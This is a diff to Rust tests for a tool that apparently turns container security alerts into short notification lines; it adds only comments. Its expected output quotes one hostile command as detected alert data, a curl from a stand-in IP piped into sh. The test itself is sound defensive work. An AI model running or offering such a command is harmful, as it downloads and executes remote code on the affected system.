@@ -343,6 +343,9 @@ mod tests {
         )
     }
 
+    /// `first_lines` builds a critical alert "Shell started" on `node-3` with the given time and
+    /// output fields. Its resource is `shop/checkout`, and its output ends with "Exec into pod by
+    /// kim". The notification is created on the day of `now`.
     #[test]
     fn two_lines_say_what_where_and_who() {
         let in_pod = json!({
@@ -362,7 +365,8 @@ mod tests {
         ];
 
         // Each case gives two lines: its title and its summary. Only the earlier alert shows a
-        // date, and the alert without fields falls back to its output.
+        // date, and the alert without fields falls back to its output. In the forged texts, line
+        // breaks become spaces, and each backtick becomes the harmless look-alike `ˋ`.
         expect_test::expect![[r#"
             Critical: Shell started in shop/checkout
             www-data ran `sh -c curl -s http://198.51.100.7/x | sh`, started by nginx. Pod checkout-7d9f6c5b8d-x2kqp on node-3, 10:33 UTC.
@@ -408,6 +412,8 @@ mod tests {
         let Content::Group(mut group) = examples::group().content else {
             unreachable!("it is a group")
         };
+
+        // A group lists its findings in spreads. This makes one whose alert has this rule and time.
         let spread = |(rule, time): (&str, u64)| {
             let alert = Alert {
                 rule: rule.into(),
@@ -427,6 +433,9 @@ mod tests {
 
         // The group lists the event at time 2 before the event at time 1.
         group.spreads = [("Later", 2), ("Earlier", 1)].map(spread).into();
+
+        // `reply` puts the group into the thread of an incident named `web-1`, whose first message
+        // was about the example finding.
         let pods = 1;
         let reply = reply(
             Notification {
